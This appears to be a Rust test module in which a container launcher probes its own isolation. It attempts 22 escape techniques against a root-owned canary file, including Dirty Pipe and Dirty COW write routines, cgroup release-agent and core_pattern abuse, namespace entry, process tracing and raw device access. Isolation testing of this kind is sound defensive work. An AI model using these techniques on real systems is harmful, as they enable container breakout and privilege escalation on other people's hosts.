//! Attempts to get out of a container, made from inside one: by the launcher's own tests and by tasks of whole clusters.
//!
//! An attempt says whether it got out, and how its calls were refused if not: one that was not made has shown nothing.

#![allow(unsafe_code, reason = "probes are system calls that nobody wraps")]
#![allow(clippy::print_stdout, reason = "probes say what they found on standard output")]

use std::collections::BTreeSet;
use std::ffi::{CStr, CString};
use std::fs;
use std::io;
use std::os::fd::{AsRawFd, FromRawFd, OwnedFd};
use std::os::unix::ffi::OsStrExt;
use std::os::unix::fs::{FileTypeExt, OpenOptionsExt, symlink};
use std::path::{Path, PathBuf};
use std::ptr;
use std::sync::Mutex;

use nix::errno::Errno;

/// How the calls of this process were refused.
static REFUSALS: Mutex<BTreeSet<String>> = Mutex::new(BTreeSet::new());

fn refused(how: impl Into<String>) {
    REFUSALS.lock().expect("no panic while it was held").insert(how.into());
}

/// What a call gave; if nothing, how it was refused is noted.
fn got<T>(result: io::Result<T>) -> Option<T> {
    if let Err(error) = &result {
        refused(
            error
                .raw_os_error()
                .map_or_else(|| error.to_string(), |errno| format!("{:?}", Errno::from_raw(errno))),
        );
    }
    result.ok()
}

fn worked<T>(result: io::Result<T>) -> bool {
    got(result).is_some()
}

/// Whether what a raw call returned is a success.
fn returned(value: impl Into<i64>) -> bool {
    worked(if value.into() >= 0 { Ok(()) } else { Err(io::Error::last_os_error()) })
}

/// Whether a raw call succeeded.
macro_rules! made {
    ($number:expr $(, $argument:expr)*) => {
        // SAFETY: pointers are null or to memory that outlives the call.
        returned(unsafe { libc::syscall($number $(, $argument)*) })
    };
}

const NULL: *const libc::c_char = ptr::null();

fn c(path: &Path) -> CString {
    CString::new(path.as_os_str().as_bytes()).expect("no NUL")
}

/// Whether a file can be opened for writing; nothing is written.
pub fn writable(path: impl AsRef<Path>) -> bool {
    worked(fs::OpenOptions::new().write(true).custom_flags(libc::O_NONBLOCK | libc::O_NOCTTY).open(path))
}

/// Changes the file behind `path` in any way that there is.
fn changes(path: &Path) -> bool {
    let name = c(path);
    let other = c(&path.with_extension("other"));
    writable(path)
        || worked(fs::remove_file(path))
        || worked(fs::rename(path, path.with_extension("other")))
        || made!(libc::SYS_truncate, name.as_ptr(), 0)
        || made!(libc::SYS_linkat, libc::AT_FDCWD, name.as_ptr(), libc::AT_FDCWD, other.as_ptr(), 0)
        || made!(libc::SYS_fchmodat, libc::AT_FDCWD, name.as_ptr(), 0o777)
        || made!(libc::SYS_fchownat, libc::AT_FDCWD, name.as_ptr(), 1, 1, 0)
        || made!(libc::SYS_setxattr, name.as_ptr(), c"user.proffer".as_ptr(), c"x".as_ptr(), 1, 0)
        || worked(fs::File::create(path.with_extension("other")))
}

/// Tries to change the file at this path, or whatever else is the host's; whether that worked.
pub type Attempt = fn(&Path) -> bool;

/// Each is told of the canary, which is readable for everyone and writable for its owner, root. Whoever changes it has
/// got out.
pub const ATTEMPTS: [(&str, Attempt); 22] = [
    ("its own path", changes),
    ("another name of the root", by_other_roots),
    ("a change of the root", by_chroot),
    ("the host's disk", by_device),
    ("a mount", |canary| by_mount(canary, false)),
    ("a mount in namespaces of its own", |canary| by_mount(canary, true)),
    ("a new mount, CVE-2022-0185", by_new_mount),
    ("a file handle", by_handle),
    ("the namespaces of init", by_setns),
    ("the release agent of a cgroup, CVE-2022-0492", |_| by_cgroup()),
    ("a kernel setting", |_| by_setting()),
    ("the device masks, CVE-2025-31133", |_| by_replacing_devices()),
    ("another process", |_| by_process()),
    ("a pipe's page, CVE-2022-0847", by_pipe),
    ("a private mapping, CVE-2016-5195", by_mapping),
    ("a program with the set-user-id bit", |_| by_set_user_id()),
    ("the process's own files, CVE-2025-52881", |_| by_own_proc()),
    ("the network's settings", |_| by_netlink()),
    ("an inherited descriptor, CVE-2024-21626", |_| by_descriptor()),
    ("the scheduler", |_| by_priority()),
    ("keys", |_| by_keys()),
    ("shared memory of the host", |_| by_shared_memory()),
];

/// What each must not be taken for: the first gets at a canary that is not kept from it, the others have shown nothing.
pub const CONTROLS: [(&str, Attempt); 4] = [
    ("its own path", changes),
    ("nothing", |_| false),
    ("a panic", |_| panic!("on purpose")),
    // SAFETY: integers only.
    ("its own end", |_| unsafe { libc::kill(libc::getpid(), libc::SIGKILL) == 0 }),
];

/// Where tests put a copy of `id` that belongs to root and has the set-user-id bit: in what the tasks of a group share, or
/// in a sandbox.
const SET_USER_ID: [&str; 2] = ["/mnt/proffer/group/id", "/mnt/proffer/sandbox/id"];

/// Calls `attempt` in a child and returns its wait status: 0 if it came to its end.
pub fn alone(attempt: impl FnOnce()) -> i32 {
    // SAFETY: this process has one thread that matters, and the child ends without returning.
    unsafe {
        let pid = libc::fork();
        if pid == 0 {
            // Long enough for a slow machine.
            libc::alarm(60);
            // A thread that panics would end as if nothing had happened.
            let ended = std::panic::catch_unwind(std::panic::AssertUnwindSafe(attempt));
            libc::_exit(if ended.is_ok() { 0 } else { 101 });
        }
        let mut status = 0;
        libc::waitpid(pid, &mut status, 0);
        status
    }
}

/// Makes each attempt in a child, and says of each how it went.
pub fn escape(canary: &Path, attempts: &[(&str, Attempt)]) {
    for (name, attempt) in attempts {
        let status = alone(|| {
            let out = attempt(canary);
            let refusals = REFUSALS.lock().expect("no panic while it was held");
            let refusals = refusals.iter().map(String::as_str).collect::<Vec<_>>().join(" ");
            println!("{name}: {}", if out { "OUT".to_owned() } else { format!("refused, {refusals}") });
        });
        if status != 0 {
            println!("{name}: came to no end, wait status {status:#x}");
        }
    }
}

/// Whether a line of [`escape`] says that an attempt was made in earnest and refused.
pub fn is_refused(line: &str) -> bool {
    // These are for calls that make no sense.
    let mistakes = ["", "EINVAL", "EFAULT", "EBADF"];
    line.split_once(": refused, ").is_some_and(|(_, how)| how.split(' ').any(|how| !mistakes.contains(&how)))
}

fn by_other_roots(canary: &Path) -> bool {
    let below = canary.strip_prefix("/").expect("an absolute path");
    let up = "../".repeat(30);
    let mut roots =
        ["/proc/self/root", "/proc/self/cwd", "/proc/thread-self/root", "/proc/1/root", "/proc/1/cwd"]
            .map(String::from)
            .to_vec();
    roots.push(up.clone());
    for pid in 1..2000 {
        roots.push(format!("/proc/{pid}/root"));
        roots.push(format!("/proc/{pid}/cwd/{up}"));
    }
    for fd in 0..32 {
        roots.push(format!("/proc/self/fd/{fd}/{up}"));
        roots.push(format!("/proc/1/fd/{fd}/{up}"));
    }
    roots.iter().any(|root| changes(&Path::new(root).join(below)))
}

fn by_chroot(canary: &Path) -> bool {
    let root = fs::File::open("/").expect("the root");
    if !made!(libc::SYS_chroot, c"/usr".as_ptr()) {
        return made!(libc::SYS_pivot_root, c"/tmp".as_ptr(), c"/tmp".as_ptr());
    }
    let _ = made!(libc::SYS_fchdir, root.as_raw_fd());
    for _ in 0..30 {
        let _ = std::env::set_current_dir("..");
    }
    changes(canary.strip_prefix("/").expect("an absolute path"))
}

fn by_device(_: &Path) -> bool {
    let mut devices =
        vec![(1, 1), (1, 2), (1, 4), (1, 11), (8, 0), (10, 234), (254, 0), (259, 0), (252, 0), (5, 1)];
    for line in fs::read_to_string("/proc/partitions").unwrap_or_default().lines().skip(2) {
        let mut words = line.split_whitespace().map_while(|word| word.parse().ok());
        devices.extend(words.next().zip(words.next()));
    }
    for (index, (major, minor)) in devices.into_iter().enumerate() {
        for kind in [libc::S_IFBLK, libc::S_IFCHR] {
            let path = PathBuf::from(format!("/tmp/device-{index}-{kind}"));
            // SAFETY: a C string.
            let node = unsafe { libc::mknod(c(&path).as_ptr(), kind | 0o666, libc::makedev(major, minor)) };
            if returned(node) && worked(fs::File::open(&path)) {
                return true;
            }
        }
    }
    ["/dev/mem", "/dev/kmem", "/dev/kmsg", "/dev/port", "/dev/console", "/dev/sda", "/dev/vda", "/proc/kcore"]
        .iter()
        .any(|path| got(fs::read(path)).is_some_and(|bytes| !bytes.is_empty()))
}

fn by_mount(canary: &Path, own: bool) -> bool {
    if own {
        let flags = libc::CLONE_NEWUSER | libc::CLONE_NEWNS;
        if !made!(libc::SYS_unshare, flags) {
            return false;
        }
        let _ = fs::write("/proc/self/setgroups", "deny");
        let _ = fs::write("/proc/self/uid_map", "0 0 1");
    }
    let mount = |source: &CStr, target: &CStr, kind: &CStr, flags: libc::c_ulong| {
        made!(libc::SYS_mount, source.as_ptr(), target.as_ptr(), kind.as_ptr(), flags, NULL)
    };
    let _ = fs::create_dir("/tmp/place");
    let parent = c(canary.parent().expect("a directory"));
    let again = libc::MS_REMOUNT | libc::MS_BIND;
    let _ = mount(c"none", c"/", c"", again);
    let _ = mount(c"none", &parent, c"", again);
    let _ = mount(&parent, &parent, c"", libc::MS_BIND);
    let _ = mount(c"none", &parent, c"", again);
    let bound = mount(c"/", c"/tmp/place", c"", libc::MS_BIND | libc::MS_REC);
    let _ = mount(c"none", c"/tmp/place", c"", again);
    let below = canary.strip_prefix("/").expect("an absolute path");
    let uncovered = ["/run", "/home", "/root", "/dev", "/sys/fs/cgroup", "/proc/keys", "/proc/sys"]
        .iter()
        .any(|place| made!(libc::SYS_umount2, c(Path::new(place)).as_ptr(), libc::MNT_DETACH));
    // Without namespaces of its own not even a mount is to be had.
    uncovered || (bound && !own) || changes(canary) || changes(&Path::new("/tmp/place").join(below))
}

fn by_new_mount(canary: &Path) -> bool {
    // An integer underflow in a parameter that a file system of its own takes: it must not come that far.
    for kind in [c"ext4", c"tmpfs", c"proc", c"sysfs", c"cgroup2", c"overlay"] {
        if made!(libc::SYS_fsopen, kind.as_ptr(), 0) {
            return true;
        }
    }
    let attr = [0u64, libc::MOUNT_ATTR_RDONLY, 0, 0];
    let cleared =
        made!(libc::SYS_mount_setattr, libc::AT_FDCWD, c"/".as_ptr(), libc::AT_RECURSIVE, attr.as_ptr(), 32);
    let flags = libc::OPEN_TREE_CLONE | libc::AT_RECURSIVE as u32;
    cleared || made!(libc::SYS_open_tree, libc::AT_FDCWD, c"/".as_ptr(), flags) || changes(canary)
}

fn by_handle(_: &Path) -> bool {
    #[repr(C)]
    struct Handle {
        bytes: u32,
        kind: i32,
        handle: [u8; 128],
    }
    let root = fs::File::open("/").expect("the root");
    // The root of common file systems has inode 2, 128 or 64.
    for inode in [2u8, 64, 128] {
        let mut handle = Handle { bytes: 8, kind: 1, handle: [0; 128] };
        handle.handle[0] = inode;
        if made!(libc::SYS_open_by_handle_at, root.as_raw_fd(), &raw const handle, libc::O_RDONLY) {
            return true;
        }
    }
    let mut handle = Handle { bytes: 128, kind: 0, handle: [0; 128] };
    let mut id = 0;
    let named =
        made!(libc::SYS_name_to_handle_at, libc::AT_FDCWD, c"/etc".as_ptr(), &raw mut handle, &raw mut id, 0);
    named && made!(libc::SYS_open_by_handle_at, root.as_raw_fd(), &raw const handle, libc::O_RDONLY)
}

fn by_setns(_: &Path) -> bool {
    let kinds = ["mnt", "pid", "user", "net", "ipc", "uts", "cgroup", "time"];
    let entered = kinds.iter().any(|kind| {
        got(fs::File::open(format!("/proc/1/ns/{kind}")))
            .is_some_and(|file| made!(libc::SYS_setns, file.as_raw_fd(), 0))
    });
    // SAFETY: integers only; what is opened is closed by exit.
    let pidfd = unsafe { libc::syscall(libc::SYS_pidfd_open, 1, 0) };
    let flags = libc::CLONE_NEWNS | libc::CLONE_NEWPID;
    entered || (returned(pidfd) && made!(libc::SYS_setns, pidfd, flags))
}

fn by_cgroup() -> bool {
    let _ = fs::create_dir("/tmp/cgroup");
    for (kind, data) in [(c"cgroup", c"memory"), (c"cgroup", c"rdma"), (c"cgroup2", c"")] {
        let target = c"/tmp/cgroup".as_ptr();
        if made!(libc::SYS_mount, c"none".as_ptr(), target, kind.as_ptr(), 0, data.as_ptr()) {
            return true;
        }
    }
    let paths = |dir: &Path| {
        fs::read_dir(dir).into_iter().flatten().flatten().map(|entry| entry.path()).collect::<Vec<_>>()
    };
    let is_group = |dir: &PathBuf| dir.join("cgroup.procs").exists();
    // A container may read its own groups: what else is there is another's, and a release agent has the root alone.
    let top = PathBuf::from("/sys/fs/cgroup");
    let mut places = paths(&top);
    places.push(top);
    places.iter().any(|dir| worked(fs::create_dir(dir.join("x"))))
        || places.iter().filter(|dir| is_group(dir)).any(|own| {
            let inside = paths(own);
            own.join("release_agent").exists() || inside.iter().any(is_group) || inside.iter().any(writable)
        })
}

fn by_setting() -> bool {
    let files = [
        "/proc/sys/kernel/core_pattern",
        "/proc/sys/kernel/modprobe",
        "/proc/sys/kernel/hotplug",
        "/proc/sys/vm/panic_on_oom",
        "/proc/sys/vm/drop_caches",
        "/proc/sys/fs/binfmt_misc/register",
        "/proc/sys/net/ipv4/ip_forward",
        "/proc/sysrq-trigger",
        "/proc/irq/default_smp_affinity",
        "/proc/acpi/wakeup",
        "/sys/kernel/uevent_helper",
        "/sys/kernel/mm/transparent_hugepage/enabled",
        "/sys/power/state",
        "/sys/kernel/debug/x",
        "/sys/fs/cgroup/release_agent",
    ];
    files.iter().any(writable) || worked(fs::read("/sys/firmware/dmi/tables/DMI"))
}

fn by_replacing_devices() -> bool {
    let _ = symlink("/proc/sys/kernel/core_pattern", "/tmp/link");
    for name in ["null", "zero", "tty", "console", "ptmx", "pts", "pts/ptmx", "shm", "fd", "stdout", "new"] {
        let path = Path::new("/dev").join(name);
        let replaced = worked(fs::remove_file(&path))
            || worked(fs::remove_dir(&path))
            || worked(fs::rename("/tmp/link", &path))
            || worked(symlink("/proc/sys/kernel/core_pattern", path.with_extension("x")));
        if replaced {
            return true;
        }
    }
    let bound = made!(
        libc::SYS_mount,
        c"/proc/sys/kernel/core_pattern".as_ptr(),
        c"/dev/null".as_ptr(),
        NULL,
        libc::MS_BIND,
        NULL
    );
    bound || fs::metadata("/dev/null").map_or(true, |meta| !meta.file_type().is_char_device())
}

fn by_process() -> bool {
    let program = fs::read_link("/proc/self/exe").expect("this program's own file");
    for pid in 1..100 {
        let dir = format!("/proc/{pid}");
        // What makes these attempts may look at itself.
        if fs::read_link(format!("{dir}/exe")).is_ok_and(|exe| exe == program) {
            continue;
        }
        let buffer = [0u8; 8];
        let local = libc::iovec { iov_base: buffer.as_ptr().cast_mut().cast(), iov_len: 8 };
        let read = made!(libc::SYS_process_vm_readv, pid, &raw const local, 1, &raw const local, 1, 0);
        let traced = made!(libc::SYS_ptrace, libc::PTRACE_SEIZE, pid, 0, 0);
        let files = ["mem", "environ", "maps", "auxv"].iter().any(|file| {
            got(fs::File::open(format!("{dir}/{file}"))).is_some_and(|mut file| {
                got(io::copy(&mut file, &mut io::sink())).is_some_and(|length| length > 0)
            })
        });
        if read || traced || files || worked(fs::read_link(format!("{dir}/root"))) {
            return true;
        }
    }
    false
}

/// Whether the canary's page was written to.
fn is_overwritten(canary: &Path) -> bool {
    let bytes = fs::read(canary).expect("everyone may read the canary");
    refused("without effect");
    bytes.windows(5).any(|word| word == b"OVERW")
}

fn by_pipe(canary: &Path) -> bool {
    let file = fs::File::open(canary).expect("everyone may read the canary");
    let mut ends = [0; 2];
    // SAFETY: the array is filled in; the pipe's pages all carry the flag that the hole forgot to clear.
    unsafe {
        assert_eq!(libc::pipe(ends.as_mut_ptr()), 0, "a pipe");
        let mut bytes = [0u8; 4096];
        for _ in 0..16 {
            libc::write(ends[1], bytes.as_ptr().cast(), bytes.len());
        }
        for _ in 0..16 {
            libc::read(ends[0], bytes.as_mut_ptr().cast(), bytes.len());
        }
        let mut offset = 0;
        if !returned(libc::splice(file.as_raw_fd(), &mut offset, ends[1], ptr::null_mut(), 1, 0) as i64) {
            return false;
        }
        assert_eq!(libc::write(ends[1], c"OVERWRITTEN".as_ptr().cast(), 11), 11, "written behind it");
    }
    is_overwritten(canary)
}

fn by_mapping(canary: &Path) -> bool {
    let file = fs::File::open(canary).expect("everyone may read the canary");
    // SAFETY: a private read-only mapping of a page, written through the kernel's own back door.
    unsafe {
        let protection = libc::PROT_READ;
        let page = libc::mmap(ptr::null_mut(), 4096, protection, libc::MAP_PRIVATE, file.as_raw_fd(), 0);
        assert_ne!(page, libc::MAP_FAILED, "what can be read can be mapped");
        let shared = libc::MAP_SHARED;
        let write = libc::PROT_READ | libc::PROT_WRITE;
        if libc::mmap(ptr::null_mut(), 4096, write, shared, file.as_raw_fd(), 0) != libc::MAP_FAILED {
            return true;
        }
        if let Some(own) = got(fs::File::options().write(true).open("/proc/self/mem")) {
            use std::os::unix::fs::FileExt;
            for _ in 0..1000 {
                let _ = own.write_at(b"OVERWRITTEN", page as u64);
                libc::madvise(page, 4096, libc::MADV_DONTNEED);
            }
        }
    }
    is_overwritten(canary)
}

/// The capabilities that root of an image has in its own user namespace, 1 << number each.
const OF_ROOT: u64 = 0xa004_05fb;

/// Whether this process is one that may have these: it can become any user of its container, but not more than it is.
fn is_root_of_image() -> bool {
    let ids = fs::read_to_string("/proc/self/uid_map").expect("its own user ids");
    // The host's are all, each as itself.
    let are_own = !ids.split_whitespace().eq(["0", "0", "4294967295"]);
    let root = fs::read_to_string("/proc/self/mountinfo").expect("its own mounts");
    let is_image = root.lines().any(|line| line.contains(" / / ") && line.contains(" - overlay image "));
    // SAFETY: no arguments.
    are_own && is_image && unsafe { libc::geteuid() } == 0
}

/// The variable by which a test says that the container has Docker's defaults, an image and a user namespace.
const LIKE_DOCKER: &str = "LIKE_DOCKER";
const OF_DOCKER: u64 = 0xa804_25fb;

fn by_set_user_id() -> bool {
    // With Docker's defaults, such a program of the image makes root of the user namespace. One that is mounted still must not.
    let is_like_docker = std::env::var_os(LIKE_DOCKER).is_some();
    let of_root = if is_like_docker { OF_DOCKER } else { OF_ROOT };
    let allowed = if is_root_of_image() { of_root } else { 0 };
    let bounding = if is_like_docker { of_root } else { allowed };
    let status = fs::read_to_string("/proc/self/status").expect("its own status");
    let sets = ["CapInh", "CapPrm", "CapEff", "CapBnd", "CapAmb"].map(|set| {
        let line = status.lines().find_map(|line| line.strip_prefix(set)?.strip_prefix(":\t"));
        u64::from_str_radix(line.expect("a set"), 16).expect("a number")
    });
    let limits = [allowed, allowed, allowed, bounding, allowed];
    if status.contains("NoNewPrivs:\t1") == is_like_docker
        || sets.iter().zip(limits).any(|(set, limit)| set & !limit != 0)
    {
        return true;
    }
    if allowed != 0 {
        // From here there must be no way back.
        let changed = made!(libc::SYS_setgroups, 0, ptr::null::<u32>())
            && made!(libc::SYS_setresgid, 7, 7, 7)
            && made!(libc::SYS_setresuid, 7, 7, 7);
        assert!(changed, "root of an image can become another user");
    }
    // SAFETY: no arguments.
    let own = unsafe { libc::geteuid() };
    let program =
        SET_USER_ID.into_iter().find(|path| Path::new(path).is_file()).expect("the test put it there");
    let ran = got(std::process::Command::new(program).arg("-u").output()).is_some_and(|output| {
        let text = String::from_utf8_lossy(&output.stdout).into_owned();
        let user: u32 = text.trim().parse().unwrap_or_else(|_| panic!("it says who it is: {output:?}"));
        user != own
    });
    ran || made!(libc::SYS_setresuid, own + 1, own + 1, own + 1)
        || (allowed != 0 && made!(libc::SYS_setresuid, 0, 0, 0))
        || made!(libc::SYS_setgroups, 1, [0u32].as_ptr())
}

fn by_own_proc() -> bool {
    // SAFETY: the buffer is filled in.
    let kind = unsafe {
        let mut stat = std::mem::zeroed::<libc::statfs>();
        libc::statfs(c"/proc".as_ptr(), &mut stat);
        stat.f_type as i64
    };
    // The own instance of the own namespace: a process that is there, and none of the host's.
    // SAFETY: no arguments.
    let own = unsafe { libc::getpid() };
    let link = fs::read_link("/proc/self").is_ok_and(|link| link == Path::new(&own.to_string()));
    let attr = ["current", "exec", "fscreate", "apparmor/exec"]
        .iter()
        .any(|file| worked(fs::write(format!("/proc/self/attr/{file}"), "unconfined")));
    let _ = fs::create_dir("/tmp/proc");
    let over = made!(libc::SYS_mount, c"/tmp/proc".as_ptr(), c"/proc".as_ptr(), NULL, libc::MS_BIND, NULL);
    let moved = worked(fs::rename("/proc", "/tmp/old")) || worked(fs::remove_dir("/proc"));
    kind != 0x9fa0 || !link || attr || over || moved || worked(fs::write("/proc/self/oom_score_adj", "-1000"))
}

fn by_netlink() -> bool {
    // SAFETY: a socket, and a request that is as long as it says: bring the first interface down.
    unsafe {
        let fd = libc::socket(libc::AF_NETLINK, libc::SOCK_RAW, libc::NETLINK_ROUTE);
        if !returned(fd) {
            return false;
        }
        let _fd = OwnedFd::from_raw_fd(fd);
        let mut request = [0u32; 8];
        request[0] = 32;
        request[1] = 16 | (1 | 4) << 16;
        request[5] = 1;
        request[7] = 0;
        // No flag is to be changed, so that even a success does no harm.
        if !returned(libc::send(fd, request.as_ptr().cast(), 32, 0) as i64) {
            return false;
        }
        let mut answer = [0i32; 64];
        // An error message has the number, negative, behind the header.
        let told = returned(libc::recv(fd, answer.as_mut_ptr().cast(), 256, 0) as i64);
        told && worked(if answer[4] == 0 { Ok(()) } else { Err(io::Error::from_raw_os_error(-answer[4])) })
    }
}

fn by_descriptor() -> bool {
    if (3..64).any(|fd| worked(std::env::set_current_dir(format!("/proc/self/fd/{fd}")))) {
        return true;
    }
    let Ok(entries) = fs::read_dir("/proc/self/fd") else { return true };
    entries.flatten().any(|entry| {
        let target = fs::read_link(entry.path()).unwrap_or_default();
        let known = [Path::new("/dev/null")].contains(&target.as_path())
            || target.to_string_lossy().starts_with("pipe:")
            || target.starts_with("/proc");
        !known
    })
}

fn by_priority() -> bool {
    let parameter = [1i32];
    let hard = libc::rlimit64 { rlim_cur: u64::MAX, rlim_max: u64::MAX };
    // SAFETY: the limit is read only.
    let raised = returned(unsafe { libc::setrlimit64(libc::RLIMIT_NOFILE, &hard) });
    raised
        || made!(libc::SYS_setpriority, 0, 0, -20)
        || made!(libc::SYS_sched_setscheduler, 0, libc::SCHED_FIFO, parameter.as_ptr())
        || made!(libc::SYS_ioprio_set, 1, 0, 1 << 13)
}

fn by_keys() -> bool {
    let named = [c"proffer-secret".as_ptr()];
    // KEYCTL_SEARCH in the session keyring, and a request that would call out to the host.
    made!(libc::SYS_keyctl, 10, -3, c"user".as_ptr(), named[0], 0)
        || made!(libc::SYS_request_key, c"user".as_ptr(), named[0], NULL, 0)
        || got(fs::read_to_string("/proc/keys")).is_some_and(|keys| keys.contains("proffer"))
}

/// The key of the segment below.
const SHARED_KEY: i32 = 0x7072_6f66;

/// A System V segment of the host's that everyone may use: without it there is nothing to reach. Removed on drop.
#[derive(Debug)]
pub struct HostMemory(i32);

impl HostMemory {
    /// Makes it.
    ///
    /// # Errors
    /// What shmget(2) says.
    pub fn make() -> io::Result<Self> {
        // SAFETY: integers only.
        let id = unsafe { libc::shmget(SHARED_KEY, 4096, libc::IPC_CREAT | 0o666) };
        if id < 0 { Err(io::Error::last_os_error()) } else { Ok(Self(id)) }
    }
}

impl Drop for HostMemory {
    fn drop(&mut self) {
        // SAFETY: the segment made above.
        unsafe { libc::shmctl(self.0, libc::IPC_RMID, ptr::null_mut()) };
    }
}

fn by_shared_memory() -> bool {
    // SAFETY: integers only.
    returned(unsafe { libc::shmget(SHARED_KEY, 0, 0) })
}
